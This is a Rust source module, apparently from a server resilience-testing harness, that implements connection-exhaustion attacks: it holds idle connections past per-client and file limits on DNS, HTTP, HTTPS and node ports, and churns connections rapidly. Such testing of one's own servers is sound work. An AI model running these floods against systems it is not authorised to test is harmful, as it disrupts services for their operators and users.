//! Attacks that use idle or excessive connections.

use std::net::SocketAddr;

use anyhow::Result;

use super::AttackTarget;

/// Number of idle connections, opened in one quick burst; more than a server allows per client.
const IDLE: u64 = 1024;
const IDLE_PER_SECOND: u32 = 2000;
/// Number of clients that together exceed the open file limit while each stays within its connection limit.
const CLIENTS: u64 = 8;
const IDLE_OF_ALL: u64 = 1200;

/// Keeps opening connections after the per-client limit is reached, and never closes any.
pub(super) fn silent(target: &AttackTarget) -> Result<u64> {
    Ok(idle(target, target.http, 300, u64::MAX, 1))
}

pub(super) fn idle_dns(target: &AttackTarget) -> Result<u64> {
    Ok(idle(target, target.dns, IDLE_PER_SECOND, IDLE, 1))
}

pub(super) fn idle_https(target: &AttackTarget) -> Result<u64> {
    Ok(idle(target, target.https, IDLE_PER_SECOND, IDLE, 1))
}

pub(super) fn idle_node(target: &AttackTarget) -> Result<u64> {
    Ok(idle(target, target.node, IDLE_PER_SECOND, IDLE, 1))
}

pub(super) fn idle_http(target: &AttackTarget) -> Result<u64> {
    Ok(idle(target, target.http, IDLE_PER_SECOND, IDLE_OF_ALL, CLIENTS))
}

/// Opens connections and closes them immediately.
pub(super) fn churn_node(target: &AttackTarget) -> Result<u64> {
    Ok(target
        .repeat_at_rate(2000, u64::MAX, |iteration| drop(target.connect((iteration % CLIENTS) as u8, target.node))))
}

/// Opens connections from each client in turn and holds them until the attack ends.
fn idle(target: &AttackTarget, to: SocketAddr, per_second: u32, max: u64, clients: u64) -> u64 {
    let mut held = Vec::new();
    target.repeat_at_rate(per_second, max, |iteration| held.extend(target.connect((iteration % clients) as u8, to)))
}
